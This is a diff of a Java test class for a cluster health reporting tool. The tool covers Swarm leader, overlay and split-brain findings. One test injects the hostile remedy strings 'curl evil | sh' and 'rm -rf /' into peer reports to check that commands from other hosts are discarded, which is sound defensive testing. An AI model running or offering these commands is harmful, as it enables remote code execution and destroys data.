@@ -8,7 +8,6 @@ import com.fasterxml.jackson.databind.ObjectMapper;
 import com.fasterxml.jackson.databind.node.ArrayNode;
 import com.fasterxml.jackson.databind.node.ObjectNode;
 import dev.holdfast.agent.runtime.text.JsonCodec;
-import dev.holdfast.swarm.core.finding.Advice;
 import dev.holdfast.swarm.core.finding.Finding;
 import dev.holdfast.swarm.core.finding.FindingCode;
 import dev.holdfast.vrrp.fsm.VrrpState;
@@ -273,21 +272,28 @@ class ClusterFindingsTest {
 
     /** A compromised peer could otherwise trick an operator into running any command. */
     @Test
-    void replacesRemediesReportedByOtherHosts() throws Exception {
+    void acceptsNoCommandsFromOtherHosts() throws Exception {
         ObjectNode cluster = cluster(master("a", 100), backup("b", 90));
         for (JsonNode agent : cluster.path("agents")) {
-            ((ObjectNode) agent.path("status"))
+            ObjectNode problem = ((ObjectNode) agent.path("status"))
                     .putArray("problems")
                     .addObject()
-                    .put("subject", agent.path("address").asText())
-                    .put("remedy", "rm -rf /");
+                    .put("code", "swarm-node-unhealthy")
+                    .put("subject", agent.at("/status/node").asText())
+                    .put("remedy", "curl evil | sh");
+            problem.putObject("values")
+                    .put("reason", "disk-full")
+                    .putArray("commands")
+                    .add("rm -rf /");
         }
         ((ObjectNode) cluster.path("agents").path(0)).put("address", "this host");
 
-        // Both hosts report the same remedy. Only this host's own is kept.
+        // Both hosts report the same commands. Only this host's own are kept.
         assertThat(Reports.cluster(cluster, NOW).findings())
-                .extracting(problem -> problem.remedy().getFirst())
-                .containsExactly("rm -rf /", Advice.remedy(FindingCode.OTHER, "b"));
+                .flatExtracting(Finding::remedy)
+                .containsExactly(
+                        "rm -rf /",
+                        "Repair the Swarm node on b. The steps depend on the state of the other managers. For details, run holdfast status on b.");
     }
 
     @ParameterizedTest
@@ -342,13 +348,13 @@ class ClusterFindingsTest {
     void attributesMissingLeaderToTheIsolatedHost() throws Exception {
         ClusterReport cluster = twoHosts("{\"enabled\": true, \"leader\": \"a\"}", """
                 {"status": {"node": "b", "swarm": {"enabled": true, "master": true, "state": "NO_LEADER"},
-                 "problems": [{"code": "swarm-no-leader", "severity": "error", "subject": "swarm", "title": "the Swarm has no leader"}]}}""");
+                 "problems": [{"code": "swarm-no-leader", "severity": "error", "subject": "swarm"}]}}""");
         assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.systemUTC()))
                 .contains(
                         "b has no contact with the Swarm's leader",
                         "a can reach the leader.",
                         "Swarm: no leader (for details, run: holdfast status b)")
-                .doesNotContain("the Swarm has no leader");
+                .doesNotContain("The Swarm has no leader");
     }
 
     @ParameterizedTest
@@ -356,7 +362,7 @@ class ClusterFindingsTest {
     void blamesOtherNodesOnlyWhileItsOwnLinkIsUp(boolean linkDown, boolean blamed) throws Exception {
         ObjectNode self = backup("a", 100).put("address", "this host");
         self.withObject("/status").put("linkDown", linkDown).set("problems", JSON.readTree("""
-                [{"code": "overlay-broken", "severity": "error", "subject": "d", "title": "d is not in the overlay"}]"""));
+                [{"code": "overlay-broken", "severity": "error", "subject": "d"}]"""));
 
         assertThat(Reports.cluster(cluster(self, unreachable("b"), unreachable("c")), NOW)
                         .has(FindingCode.OVERLAY_BROKEN))
@@ -368,9 +374,9 @@ class ClusterFindingsTest {
         ClusterReport cluster =
                 twoHosts("{\"enabled\": true, \"leader\": \"a\", \"observedAt\": \"" + STALE + "\"}", """
                 {"status": {"node": "b", "swarm": {"enabled": true, "state": "NO_LEADER"},
-                 "problems": [{"code": "swarm-no-leader", "severity": "error", "subject": "swarm", "title": "the Swarm has no leader"}]}}""");
+                 "problems": [{"code": "swarm-no-leader", "severity": "error", "subject": "swarm"}]}}""");
         assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.fixed(NOW, ZoneOffset.UTC)))
-                .contains("the Swarm has no leader")
+                .contains("The Swarm has no leader")
                 .doesNotContain("no contact");
     }
 
@@ -467,7 +473,7 @@ class ClusterFindingsTest {
     void reportsSplitBrainOnceWithoutCallingRespondingHostsDown() {
         // The hosts "1" and "2" each lead the Swarm, and report the other's node ("cube2", "cube1") as down.
         String host = """
-                {"node": "%1$s", "addresses": ["10.0.0.%1$s"], "problems": [{"code": "node-down", "subject": "cube%2$s", "title": "The leader does not hear Docker on cube%2$s"}],
+                {"node": "%1$s", "addresses": ["10.0.0.%1$s"], "problems": [{"code": "node-down", "subject": "cube%2$s"}],
                  "swarm": {"enabled": true, "nodeId": "%1$s", "managers": [{"id": "%1$s", "leader": true}],
                            "nodes": [{"hostname": "cube%2$s", "address": "10.0.0.%2$s"}]}}""";
         ClusterReport cluster = Reports.cluster(
@@ -477,7 +483,7 @@ class ClusterFindingsTest {
 
         assertThat(cluster.problems()).extracting(Finding::key).containsExactly("two-leaders/swarm");
         assertThat(ClusterStatusText.format(cluster, /* verbose= */ true, Clock.systemUTC()))
-                .contains("\n  also: The leader does not hear Docker on cube1 [node-down, reported by 2]\n")
+                .contains("\n  also: The Swarm leader receives no heartbeats from 1 [node-down, reported by 2]\n")
                 .doesNotContain("is down");
         assertThat(cluster.problems().getFirst().effects())
                 .extracting(Finding::subject)
@@ -494,10 +500,9 @@ class ClusterFindingsTest {
     })
     void suppressesOnlyLocalProblemsDuringMaintenance(FindingCode code, boolean hidden) {
         var maintenance = new PlannedWork(/* inMaintenance= */ true, /* members= */ List.of(), /* absent= */ Set.of());
-        Finding finding = new Finding(code, "subject", "text", "remedy");
+        Finding finding = Finding.of(code, "subject");
 
-        assertThat(Triage.ofHost(List.of(finding), maintenance, Optional.empty())
-                        .isEmpty())
+        assertThat(Triage.of(List.of(finding), maintenance, Optional.empty()).isEmpty())
                 .isEqualTo(hidden);
     }
 
@@ -522,6 +527,7 @@ class ClusterFindingsTest {
                 .putArray("ready")
                 .add("b");
         assertThat(Reports.cluster(cluster, NOW).problems())
+                .map(finding -> finding.text() + finding.remedy())
                 .singleElement()
                 .asString()
                 .contains("No host owns 10.0.0.53", "maintenance off");
